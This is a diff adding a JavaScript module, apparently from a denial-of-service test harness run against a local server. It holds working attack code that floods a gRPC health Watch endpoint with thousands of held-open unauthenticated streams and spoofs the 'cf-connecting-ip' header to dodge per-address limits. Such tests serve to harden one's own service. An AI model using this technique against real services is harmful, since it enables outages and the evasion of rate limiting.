@@ -1,0 +1,36 @@
+// Opens health Watch streams, which need no login, from one address after the other until each is refused.
+
+/** @import { Target } from "../flood.mjs" */
+import { once, setMaxListeners } from "node:events";
+import { begin } from "../flood.mjs";
+import { frame } from "../raw.mjs";
+
+const ADDRESSES = 22;
+const STREAMS_MAX = 3_500;
+const AT_ONCE = 4;
+/** Names the service "x". A stream for an unknown service stays open too, and calls no object, so it opens fastest. */
+const BODY = frame(Buffer.from("\n\x01x"));
+
+/**
+ * Resolves with the number of streams that are open. They stay open until `cut` aborts.
+ * @param {Target & { cut: AbortSignal }} target
+ */
+export async function attack({ url, cut }) {
+  setMaxListeners(0, cut);
+  let open = 0;
+  const fill = async (/** @type {string} */ address) => {
+    // wrangler's proxy hides the address of the connection, but passes this header on.
+    const target = { url, cut, address, headers: { "cf-connecting-ip": address } };
+    for (; open < STREAMS_MAX; open += 1) {
+      const [response] = await once(
+        begin(target, `${url}/grpc.health.v1.Health/Watch`, BODY.length).end(BODY),
+        "response",
+      );
+      response.on("error", () => {}).resume();
+      if (response.headers["grpc-status"]) return;
+    }
+  };
+  for (let host = 2; host < 2 + ADDRESSES; host += 1)
+    await Promise.all(Array.from({ length: AT_ONCE }, () => fill(`127.0.0.${host}`)));
+  return open;
+}
